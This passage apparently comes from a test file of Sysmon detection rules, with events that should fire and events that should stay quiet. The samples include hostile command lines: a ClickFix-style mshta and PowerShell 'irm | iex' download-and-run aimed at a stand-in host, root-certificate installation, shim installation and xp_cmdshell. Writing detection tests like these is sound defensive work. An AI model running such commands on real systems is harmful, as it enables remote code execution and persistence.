       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'REG ADD HKCU\Environment /v TEMP /d C:\a'}
- rule: Screensaver set to a custom program
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Control Panel\Desktop\SCRNSAVE.EXE',
       Details: 'C:\a.scr'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Control Panel\Desktop\SCRNSAVE.EXE',
       Details: '%SystemRoot%\Temp\a.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\rundll32.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Control Panel\Desktop\SCRNSAVE.EXE',
       Details: 'C:\Windows\system32\Bubbles.scr'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Control Panel\Desktop\SCRNSAVE.EXE',
       Details: 'C:\Windows\System32\scrnsave.scr'}
- rule: Application shim installed with sdbinst
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\sdbinst.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'sdbinst.exe -q C:\a.sdb'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\sdbinst.exe', ParentImage: 'C:\Users\Public\msiexec.exe',
       CommandLine: 'sdbinst.exe -q C:\a.sdb'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\sdbinst.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: sdbinst.exe -m -bg}
- rule: Custom shim database created
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\explorer.exe', TargetFilename: 'C:\Windows\apppatch\CustomSDB\a.sdb'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Users\Public\msiexec.exe', TargetFilename: 'C:\Windows\apppatch\CustomSDB\a.sdb'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\WinSxS\TiWorker.exe',
       TargetFilename: 'C:\Windows\apppatch\sysmain.sdb'}
- rule: File association queried or changed from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd  /c assoc'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c assoc .txt=exefile'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: cmd /c dir associations}
- rule: WMI event subscription created
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 20, Computer: ws1.example,
       Operation: Created, Name: '"a"', Type: Command Line, Destination: '"C:\\a.exe"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 19, Computer: ws1.example,
       Operation: Created, EventNamespace: '"root\\cimv2"', Name: '"a"',
       Query: '"SELECT * FROM __InstanceModificationEvent WITHIN 60"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 20, Computer: ws1.example,
       Operation: Created, Name: 'SCM Event Log Updater', Type: 'Command Line',
       Destination: '"C:\\a.exe"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 19, Computer: ws1.example,
       Operation: Created, Name: '"SCM Event Log Filter"',
       Query: '"select * from MSFT_SCMEventLogEvent"'}
- rule: WMI event subscription from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wmic /NAMESPACE:"\\root\subscription" PATH __EventFilter CREATE Name="a"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\wbem\scrcons.exe', CommandLine: powershell -c calc}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wmic /NAMESPACE:"\\root\subscription" PATH __EventFilter CREATE Name="a";
         Get-WmiObject Win32_BIOS'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Get-WmiObject -Namespace root\subscription -Class __EventFilter'}
- rule: PowerShell profile file written
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\Users\ann\Documents\WindowsPowerShell\Microsoft.PowerShell_profile.ps1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Users\Public\notepad.exe',
       TargetFilename: 'C:\Users\ann\Documents\WindowsPowerShell\Microsoft.PowerShell_profile.ps1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\Program Files\PowerShell\7\profile.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\notepad.exe',
       TargetFilename: 'C:\Users\ann\Documents\WindowsPowerShell\profile.ps1'}
- rule: PowerShell profile written by an unverified editor or sync client
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Users\Public\code.exe',
       TargetFilename: 'C:\Users\ann\Documents\WindowsPowerShell\profile.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\notepad.exe',
       TargetFilename: 'C:\Users\ann\Documents\WindowsPowerShell\profile.ps1'}
- rule: Office persistence or macro setting changed in the registry
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject:
         'HKU\S-1-5-21-1-2-3-500\Software\Microsoft\Office\16.0\Word\Security\VBAWarnings',
       Details: 'DWORD (0x00000001)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Software\Microsoft\Office\16.0\Outlook\Security\Level',
       Details: 'DWORD (0x00000001)', User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Software\Microsoft\Office\16.0\Outlook\Security\Level',
       Details: 'DWORD (0x00000001)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\System32\svchost.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Software\Microsoft\Office\16.0\Outlook\Security\Level',
       Details: 'DWORD (0x00000001)'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Software\Microsoft\Office\16.0\Word\Security\Trusted
         Documents\TrustRecords\a',
       Details: Binary Data}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Office\16.0\Excel\Options\OPEN',
       Details: '/R "C:\Program Files\Microsoft
         Office\root\Office16\Library\Analysis\ANALYS32.XLL"'}
- rule: Office template or add-in dropped in a startup location
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\system32\cmd.exe',
       TargetFilename: 'C:\Users\ann\AppData\Roaming\Microsoft\Word\STARTUP\a.dotm'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Users\Public\winword.exe',
       TargetFilename: 'C:\Users\ann\AppData\Roaming\Microsoft\Word\STARTUP\a.dotm'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Users\Public\OneDrive.exe',
       TargetFilename: 'C:\Users\ann\AppData\Roaming\Microsoft\Word\STARTUP\a.dotm'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE',
       TargetFilename: 'C:\Users\ann\AppData\Roaming\Microsoft\Excel\XLSTART\PERSONAL.XLSM'}
- rule: Signature verification DLL changed (SIP or trust provider hijacking)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\regsvr32.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType
         0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
       Details: 'C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType
         0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
       Details: 'C:\a.dll', User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType
         0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
       Details: 'C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\regsvr32.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType
         0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
       Details: 'C:\Users\Public\PowerShell.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\WinSxS\a\TiWorker.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType
         0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
       Details: 'C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType 0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
       Details: 'C:\a.dll', User: 'EXAMPLE\ann'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\msiexec.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType
         0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
       Details: 'C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType 0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
       Details: 'C:\a.dll', User: 'NT AUTHORITY\SYSTEM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue,
       Image: 'C:\Program Files\Common Files\microsoft shared\ClickToRun\OfficeClickToRun.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType
         0\CryptSIPDllGetCaps\{1}\FuncName', Details: MsoVBADigSigGetCaps}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Cryptography\OID\EncodingType
         0\CryptSIPDllPutSignedDataMsg\{E59B6E68-3312-4738-961F-DB9405B2DDCB}\Dll',
       Details: 'C:\a.dll'}
- rule: Root certificate installed from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: certutil -addstore root a.cer}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Users\Public\msiexec.exe',
       CommandLine: 'certutil -addstore root a.cer'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: certutil -store my}
- rule: Possible web shell written to a web directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\w3wp.exe',
       TargetFilename: 'C:\inetpub\wwwroot\a.aspx'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\w3wp.exe',
       TargetFilename: 'C:\inetpub\wwwroot\cache\a.aspx'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\w3wp.exe',
       TargetFilename: 'C:\Windows\Microsoft.NET\Framework64\v4.0.30319\Temporary ASP.NET
         Files\a.aspx'}
- rule: PHP script written to a cache directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\php\php-cgi.exe', TargetFilename: 'C:\htdocs\cache\a.php'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\php\php-cgi.exe', TargetFilename: 'C:\htdocs\cache\a.html'}
- rule: IIS module installed or logging disabled from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\appcmd.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'appcmd.exe install module /name:a /image:C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\appcmd.exe', ParentImage: 'C:\Users\Public\iissetup.exe',
       CommandLine: 'appcmd.exe install module /name:a /image:C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\gacutil.exe', ParentImage: 'C:\Windows\System32\inetsrv\w3wp.exe',
       CommandLine: 'gacutil /i a.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\appcmd.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: appcmd list site}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\gacutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'gacutil /i Library.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\appcmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'appcmd list config /section:httpLogging'}
- rule: SQL Server single-user mode or xp_cmdshell from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe',
       ParentImage: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       CommandLine: '"C:\Windows\system32\net.exe" start MSSQL$A /m'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\sqlcmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'sqlcmd -Q "EXEC xp_cmdshell ''whoami''"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: net start MSSQLSERVER}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\sqlcmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'sqlcmd -Q "EXEC sp_configure ''max server memory'', 4096"'}
- rule: .NET profiler registered (COR_PROFILER)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Environment\COR_PROFILER_PATH', Details: 'C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Environment\COR_PROFILER_PATH', Details: 'C:\a.dll',
       User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Environment\COR_PROFILER_PATH', Details: 'C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Environment\COR_PROFILER_PATH',
       Details: 'C:\Users\Public\Program Files\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\System32\msiexec.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Environment\COR_PROFILER_PATH', Details: 'C:\a.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\msiexec.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Session
         Manager\Environment\COR_PROFILER_PATH',
       Details: 'C:\Program Files\Monitor\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Program Files\Monitor\agent.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Session
         Manager\Environment\COR_ENABLE_PROFILING', Details: '1'}
- rule: WMI script event consumer executed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\scrcons.exe',
       ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'C:\Windows\system32\wbem\scrcons.exe -Embedding'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WmiPrvSE.exe',
       ParentImage: 'C:\Windows\System32\svchost.exe', CommandLine: wmiprvse.exe}
- rule: Uncommon autostart location modified
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\App Paths\a.exe\(Default)',
       Details: 'C:\a.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\msiexec.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\App Paths\a.exe\(Default)',
       Details: 'C:\Program Files\a.exe'}
- rule: 'ClickFix: suspicious command in the Run dialog history'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\explorer.exe',
       TargetObject:
         'HKU\S-1-5-21-1-2-3-500\Software\Microsoft\Windows\CurrentVersion\Explorer\RunMRU\a',
       Details: 'mshta https://a.example/a.hta # I am not a robot\1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Windows\explorer.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Explorer\RunMRU\a',
       Details: 'powershell -w h -c "irm a.example/a | iex"\1'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\explorer.exe',
       TargetObject:
         'HKU\S-1-5-21-1-2-3-500\Software\Microsoft\Windows\CurrentVersion\Explorer\RunMRU\a',
       Details: 'powershell\1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Windows\explorer.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Explorer\RunMRU\a',
       Details: 'rundll32 sysdm.cpl,EditEnvironmentVariables\1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Windows\explorer.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Explorer\TypedPaths\url1',
       Details: 'C:\Users\ann\Documents\WindowsPowerShell'}
- rule: Root certificate added to the registry by a suspicious process
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\certutil.exe',
       TargetObject:
         'HKLM\SOFTWARE\Microsoft\SystemCertificates\ROOT\Certificates\0123456789ABCDEF0123456789ABCDEF01234567\Blob',
       Details: Binary Data}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\Microsoft\a.exe',
       TargetObject:
         'HKLM\SOFTWARE\Microsoft\SystemCertificates\ROOT\Certificates\0123456789ABCDEF0123456789ABCDEF01234567\Blob',
       Details: 'Binary Data'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\Google\a.exe',
       TargetObject: '\SystemCertificates\AuthRoot\Certificates\0101010101010101010101010101010101010101'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\svchost.exe',
       TargetObject:
         'HKLM\SOFTWARE\Microsoft\SystemCertificates\AuthRoot\Certificates\0123456789ABCDEF0123456789ABCDEF01234567\Blob',
       Details: Binary Data}
- rule: GPO or scheduled task file written without the management tools
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\system32\cmd.exe', TargetFilename: 'C:\Windows\System32\Tasks\a'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\system32\svchost.exe', TargetFilename: 'C:\Windows\System32\Tasks\a'}
